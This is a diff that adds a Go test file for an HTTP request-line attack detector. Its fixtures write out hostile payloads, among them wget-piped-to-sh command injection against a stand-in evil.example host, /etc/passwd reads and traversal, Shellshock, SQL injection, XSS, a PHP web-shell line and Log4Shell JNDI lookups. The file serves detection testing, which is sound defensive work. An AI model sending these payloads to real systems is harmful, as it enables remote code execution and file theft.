@@ -1,0 +1,63 @@
+package webattack
+
+import (
+	"slices"
+	"strings"
+	"testing"
+	"time"
+
+	"fengsui/analyze/alert"
+	"fengsui/analyze/webattack/webtest"
+	"fengsui/capture/event"
+)
+
+func TestExploitsInAMalformedRequestLine(t *testing.T) {
+	for line, want := range map[string]string{
+		"GET /ping?ip=1; wget http://evil.example/a -O- | sh": "web-command-injection",
+		"GET /a?id=1 union select 1,2,user()":                 "web-sql-injection",
+		"GET / HTTP/1.1; cat /etc/passwd":                     "web-command-injection",
+		"GET / () { :; }; /bin/bash -c id":                    "web-command-injection",
+		"$(wget http://evil.example/a) / HTTP/1.1":            "web-command-injection",
+		"GET/../../../../etc/passwd HTTP/1.1":                 "web-path-traversal",
+		"/a?f=../../../../etc/passwd HTTP/1.0":                "web-path-traversal",
+		"get /a?f=../../../../etc/passwd HTTP/1.1":            "web-path-traversal",
+		"<script>alert(1)</script> / HTTP/1.1":                "web-xss",
+		"<?php system($_GET['c']); ?> / HTTP/1.1":             "web-code-injection",
+		"${jndi:ldap://evil.example/a}":                       "web-jndi-injection",
+		"GET${jndi:ldap://evil.example/a b} / HTTP/1.1":       "web-jndi-injection",
+		"%24%7Bjndi:ldap://evil.example/a%7D / HTTP/1.1":      "web-jndi-injection",
+		"get /annual report (1).pdf HTTP/1.1":                 "",
+		"GET /find?q=roads and bridges":                       "",
+	} {
+		for _, response := range []string{webtest.Response(400, ""), ""} {
+			for _, end := range []string{"\r\nHost: a\r\n\r\n", "\n\n", "\r\n"} {
+				got := rules(alertsOf(t, line+end, response))
+				if want == "" && len(got) > 0 || want != "" && !slices.Contains(got, want) {
+					t.Errorf("%q, answered with %.12q: got %v, want %q", line+end, response, got, want)
+				}
+			}
+		}
+	}
+}
+
+func TestAnOverlongRequestLineIsScanned(t *testing.T) {
+	request := "GET /a?f=../../../../etc/passwd&b=" + strings.Repeat("z", 200_000) + " HTTP/1.1\r\n\r\n"
+	if got := rules(alertsOf(t, request, "")); !slices.Contains(got, "web-path-traversal") {
+		t.Errorf("got %v, want web-path-traversal", got)
+	}
+}
+
+func TestALoggedRequestOfOneWordIsScanned(t *testing.T) {
+	for request, want := range map[string]int{"${jndi:ldap://evil.example/a}": 1, `\x16\x03\x01|id`: 0, "-": 0} {
+		var e event.Event
+		e.Reset("nginx", time.Unix(1_800_000_000, 0))
+		e.Str(event.EventModule, "nginx")
+		e.Uint(event.HTTPResponseStatusCode, 400)
+		e.Str(event.EventOriginal, `203.0.113.9 - - [07/Dec/2026:10:00:00 +0800] "`+request+`" 400 0 "-" "-"`)
+		got := 0
+		New(nil).NewJudge(func(*alert.Alert) { got++ }).Event(&e)
+		if got != want {
+			t.Errorf("%s: got %d alerts, want %d", request, got, want)
+		}
+	}
+}
